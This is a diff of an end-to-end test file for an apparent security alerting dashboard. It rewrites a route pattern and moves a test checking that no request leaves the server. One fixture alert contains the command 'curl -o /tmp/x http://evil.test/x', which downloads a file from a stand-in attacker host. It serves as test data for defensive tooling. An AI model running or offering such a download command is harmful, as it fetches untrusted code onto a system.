@@ -310,7 +310,7 @@ test("S fills in the form for a silence with the origin of a row", async () => {
 
 // Only a flood makes such incidents, so this test changes the response of the cluster.
 test("an expired overflow incident is explained", async () => {
-  await page.route(/\/api\/v1\/incidents\/(?!.*artifacts)/, async (route) => {
+  await page.route(/\/api\/v1\/incidents\/(?!.*(artifacts|processes))/, async (route) => {
     const details: IncidentDetails = await (await route.fetch()).json();
     const { incident, log } = details;
     incident.name = "db-9, too many findings";
@@ -336,10 +336,6 @@ test("an expired overflow incident is explained", async () => {
   await page.unrouteAll();
 });
 
-test("no script failed, nothing was blocked, and no request left the server", () => {
-  expect(problems).toEqual([]);
-});
-
 test("the page of Falco's alerts says what it cannot know, and searches for their URL", async () => {
   await send(alertOf("falco-1", {}, "Download", "curl -o /tmp/x http://evil.test/x"));
   await openIncidentOn("falco-1");
@@ -354,4 +350,8 @@ test("the page of Falco's alerts says what it cannot know, and searches for thei
 
   await page.keyboard.press("r");
   await dialog().getByText("It is not known for all hosts whether a process").waitFor();
+});
+
+test("no script failed, nothing was blocked, and no request left the server", () => {
+  expect(problems).toEqual([]);
 });
